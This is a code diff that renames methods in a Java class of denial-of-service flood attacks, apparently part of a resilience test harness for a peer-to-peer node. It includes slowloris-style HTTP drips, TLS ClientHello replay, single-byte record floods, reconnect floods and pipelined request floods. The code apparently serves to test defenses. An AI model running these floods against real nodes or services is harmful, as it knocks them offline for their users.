@@ -57,19 +57,19 @@ final class FloodConnections {
     return session -> {
       FrameKind kind = kinds[Math.floorMod(cursor.getAndIncrement(), kinds.length)];
       try (WireClient connection = session.handshake()) {
-        Thread reader = session.listen(connection, FrameKind.PONG, 0);
-        connection.write(head(kind, kind.cap()));
+        Thread reader = session.startReader(connection, FrameKind.PONG, 0);
+        connection.write(encodeFrameHeader(kind, kind.maxBytes()));
         byte[] piece = new byte[PIECE];
         try {
-          for (int left = kind.cap() - 3; left > 0 && session.isActive(); left -= PIECE) {
+          for (int left = kind.maxBytes() - 3; left > 0 && session.isActive(); left -= PIECE) {
             connection.write(left < PIECE ? new byte[left] : piece);
           }
-          session.handled(1);
+          session.recordHandled(1);
           while (session.isActive() && reader.isAlive()) {
             session.pause(DRIP_MILLIS);
           }
         } catch (IOException refused) {
-          session.handled(session.isActive() ? 1 : 0);
+          session.recordHandled(session.isActive() ? 1 : 0);
           throw refused;
         }
       }
@@ -77,7 +77,7 @@ final class FloodConnections {
   }
 
   /** Returns the start of a frame: a length in bytes, followed by the kind's protobuf tag. */
-  static byte[] head(FrameKind kind, int length) {
+  static byte[] encodeFrameHeader(FrameKind kind, int length) {
     int tag = kind.number() << 3 | 2;
     ByteBuffer head = ByteBuffer.allocate(6).putInt(length);
     return tag < 0x80
@@ -92,7 +92,7 @@ final class FloodConnections {
   static FloodAttack idleConnections() {
     return session -> {
       try (WireClient connection = session.handshake()) {
-        session.handled(1);
+        session.recordHandled(1);
         while (session.isActive()) {
           connection.next(); // responds to pings; throws once the victim disconnects
         }
@@ -104,11 +104,11 @@ final class FloodConnections {
    * Returns an attack that repeatedly completes a handshake and disconnects. The attack counts the
    * completed handshakes.
    */
-  static FloodAttack reconnecting() {
+  static FloodAttack reconnectFlood() {
     return session -> {
       try (WireClient connection = session.handshake()) {
         connection.send(new PeerMessage.Ping(1));
-        session.handled(1);
+        session.recordHandled(1);
       }
     };
   }
@@ -117,14 +117,14 @@ final class FloodConnections {
    * Returns an attack that replays one TLS ClientHello. Each replay costs the node a key generation
    * and a signature, and costs the attacker nothing. The attack counts the node's responses.
    */
-  static FloodAttack handshakes(KeyPair key) {
+  static FloodAttack handshakeFlood(KeyPair key) {
     byte[] hello = clientHello(key);
     return session -> {
       try (Socket socket = session.connect(session.victim().p2p())) {
         socket.setSoTimeout(RESPONSE_MILLIS);
         socket.getOutputStream().write(hello);
         if (socket.getInputStream().read() >= 0) {
-          session.handled(1);
+          session.recordHandled(1);
         }
       }
     };
@@ -145,11 +145,11 @@ final class FloodConnections {
    * Returns an attack that sends pings with only one byte in each TLS record, and pauses after so
    * many records. The attack counts the node's pongs.
    */
-  static FloodAttack singleBytes(int betweenPauses) {
-    byte[] frame = FloodBatch.frame(new PeerMessage.Ping(1));
+  static FloodAttack singleByteFlood(int betweenPauses) {
+    byte[] frame = FloodBatch.encodeFrame(new PeerMessage.Ping(1));
     return session -> {
       try (WireClient connection = session.handshake()) {
-        session.listen(connection, FrameKind.PONG, 0);
+        session.startReader(connection, FrameKind.PONG, 0);
         for (int i = 0; session.isActive(); i++) {
           connection.write(new byte[] {frame[i % frame.length]});
           if (i % betweenPauses == 0) {
@@ -175,7 +175,7 @@ final class FloodConnections {
         if (in.read() < 0) {
           throw new IOException("the victim closed the connection without a response");
         }
-        session.handled(1);
+        session.recordHandled(1);
         out.write(ascii("GET /livez HTTP/1.1\r\nHost: node\r\nX-Slow: "));
         while (session.isActive()) {
           out.write('x');
@@ -189,7 +189,7 @@ final class FloodConnections {
    * Returns an attack that pipelines many HTTP requests, with a different route for each
    * connection. The attack counts the node's responses.
    */
-  static FloodAttack requests() {
+  static FloodAttack httpRequestFlood() {
     AtomicInteger cursor = new AtomicInteger();
     return session -> {
       String get = "GET " + ROUTES.get(Math.floorMod(cursor.getAndIncrement(), ROUTES.size()));
@@ -200,7 +200,7 @@ final class FloodConnections {
             new BufferedReader(
                 new InputStreamReader(socket.getInputStream(), StandardCharsets.ISO_8859_1));
         for (String connection = in.readLine(); connection != null; connection = in.readLine()) {
-          session.handled(connection.startsWith("Content-Length:") ? 1 : 0);
+          session.recordHandled(connection.startsWith("Content-Length:") ? 1 : 0);
         }
       }
     };
@@ -217,7 +217,7 @@ final class FloodConnections {
   /** Like {@link #forgedPosts}, but counts the refusals with this code. */
   static FloodAttack refusedPosts(String route, Bytes content, String code) {
     return session ->
-        session.handled(countIn(post(session, route, "", content), "problem:" + code));
+        session.recordHandled(countIn(post(session, route, "", content), "problem:" + code));
   }
 
   /**
@@ -230,7 +230,7 @@ final class FloodConnections {
       Bytes batch = requireNonNull(current.get());
       String response = post(session, "batch", "Prefer: wait=3600\r\n", batch);
       if (countIn(response, "\"height\":") == FloodTransactions.VALID_BATCH) {
-        session.handled(1);
+        session.recordHandled(1);
         synchronized (current) {
           if (batch.equals(current.get())) {
             current.set(batches.get());
